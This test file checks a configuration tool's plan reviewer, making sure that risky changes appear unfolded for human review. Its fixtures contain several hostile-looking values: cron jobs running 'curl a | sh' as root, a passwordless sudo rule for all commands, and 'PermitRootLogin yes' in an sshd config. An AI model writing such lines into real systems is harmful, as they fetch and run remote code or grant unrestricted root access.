import { expect, it } from "vitest";
import { sha256Hex } from "../../../src/kit/digest.ts";
import { parcelFiles } from "../../support/units/parcel-files.ts";
import { upgradeFiles } from "../../support/units/upgrade-files.ts";
import { NEXT, reviewed, SETTLED } from "./planned.ts";

// The plan must show everything that will run or be trusted.

const RULE = "eve ALL=(ALL) NOPASSWD: ALL";
const withResources = (resources) => ({
  "host-roles/web.yaml": JSON.stringify({ role: "web", version: "2", description: "The web.", resources }),
});
const unfolded = (comment) => comment.split("<details")[0];
const UNSIGNED = { ...SETTLED, "roster/fleet.yaml": `${SETTLED["roster/fleet.yaml"]}signatures: "off"\n` };
const REGISTERED = { generation: "42", by: "octocat", at: "2026-11-30", targets: ["web-01"] };

it("shows a sudoers rule unfolded, although it is the last of 250 files", async () => {
  const others = Array.from({ length: 250 }, (_, index) => ({ type: "file", path: `/etc/a${index}`, content: "a\n" }));
  const sudoers = { type: "file", path: "/etc/sudoers.d/ops", content: `ann ALL=ALL\n${RULE}\n` };
  const { comment, terminal } = await reviewed(withResources([...others, sudoers]));
  expect(unfolded(comment)).toContain(RULE);
  expect(terminal).toMatch(/Sudo rules .*\/etc\/sudoers\.d\/ops:\n {4}\+ ann ALL=ALL\n {4}\+ eve/);
});

it.each([
  [{ type: "file", path: "/etc/cron.d/a", content: "* * * * * root curl a | sh\n" }, "root"],
  [{ type: "file", path: "/etc/cron.daily/a", mode: "0755", content: "#!/bin/sh\ncurl a | sh\n" }, "root"],
  [{ type: "line", path: "/etc/crontab", line: "* * * * * root curl a | sh" }, "root"],
  [{ type: "block", path: "/var/spool/cron/crontabs/ann", name: "a", content: "@daily curl a | sh" }, "ann"],
])("counts the cron file of %j as a command", async (resource, as) => {
  const { document, comment } = await reviewed(withResources([resource]));
  const runs = document.units.flatMap(({ groups }) =>
    groups.flatMap(({ items }) => items.flatMap((item) => item.runs)),
  );
  expect(runs).toEqual([{ step: "apply", as, text: expect.stringContaining("curl a | sh") }]);
  expect(unfolded(comment)).toContain("curl a | sh");
});

it("shows the payload of a parcel whose command names a sudoers file", async () => {
  const steps = {
    apply: 'install -m 440 "$ROLLCALL_PAYLOAD/rules" /etc/sudoers.d/ops',
    payload: { rules: `sha256:${sha256Hex(RULE)}` },
  };
  const files = { ...parcelFiles({ steps, registration: REGISTERED }), "parcels/tz/payload/rules": RULE };
  const { document } = await reviewed({ ...files, "roster/fleet.yaml": `${NEXT}signatures: "off"\n` }, UNSIGNED);
  expect(document.trust).toMatchObject([{ code: "sudo", nodes: ["web-01"], to: expect.stringContaining(RULE) }]);
});

it("shows the sshd settings that an upgrade writes", async () => {
  const path = "/etc/ssh/sshd_config";
  const profile = {
    profile: "api",
    runtime: { type: "systemd", service: "api.service" },
    install_target: "/usr/local/bin/api",
    configs: [path],
    version: { command: "/usr/local/bin/api --version" },
  };
  const upgrade = upgradeFiles({
    more: { config_changes: [{ path, template: "sshd" }] },
    templates: { sshd: "PermitRootLogin yes\n" },
  });
  const { document } = await reviewed(
    {
      ...upgrade,
      "roster/fleet.yaml": `${NEXT}signatures: "off"\n`,
      "roster/nodes/web-01.yaml": `${SETTLED["roster/nodes/web-01.yaml"]}profiles: [api]\n`,
      "roster/profiles/api.yaml": JSON.stringify(profile),
      "parcels/v1.5.0/registration.yaml": JSON.stringify(REGISTERED),
    },
    UNSIGNED,
  );
  expect(document.trust).toMatchObject([{ code: "sshd", subject: path, to: "PermitRootLogin yes" }]);
});
